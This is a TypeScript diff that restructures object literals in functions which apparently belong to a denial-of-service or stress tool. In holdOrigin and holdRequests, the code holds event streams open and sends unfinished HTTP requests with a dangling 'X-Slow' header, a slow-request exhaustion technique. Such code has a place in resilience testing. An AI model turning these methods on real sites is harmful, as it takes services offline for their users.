@@ -36,8 +36,13 @@ export function send(localAddress: string, agent: Agent, call: Call): Promise<nu
   const { edge, path, headers, body } = call
   return new Promise(resolve => {
     const sent = request({
-      ...{ host: edge.address, port: edge.httpPort, path, agent, localAddress },
-      ...{ method: body === undefined ? 'GET' : 'POST', headers: { host: edge.address, ...headers } },
+      host: edge.address,
+      port: edge.httpPort,
+      path,
+      agent,
+      localAddress,
+      method: body === undefined ? 'GET' : 'POST',
+      headers: { host: edge.address, ...headers },
     })
     sent.on('error', () => resolve(0))
     sent.on('response', response => {
@@ -103,7 +108,8 @@ export async function compressAll({ target, address, signal, count }: Misuse): P
 /** Opens event streams at the origin of the site and keeps them. */
 export function holdOrigin(misuse: Misuse): Promise<void> {
   return hold(misuse, {
-    ...{ perS: streamsPerS, portOf: edge => edge.httpPort },
+    perS: streamsPerS,
+    portOf: edge => edge.httpPort,
     text: `GET /api/events HTTP/1.1\r\nHost: ${siteHost}\r\n\r\n`,
   })
 }
@@ -111,7 +117,8 @@ export function holdOrigin(misuse: Misuse): Promise<void> {
 /** Sends the beginning of requests only. */
 export function holdRequests(misuse: Misuse): Promise<void> {
   return hold(misuse, {
-    ...{ perS: headsPerS, portOf: edge => edge.httpPort },
+    perS: headsPerS,
+    portOf: edge => edge.httpPort,
     text: `GET / HTTP/1.1\r\nHost: ${siteHost}\r\nX-Slow: `,
   })
 }
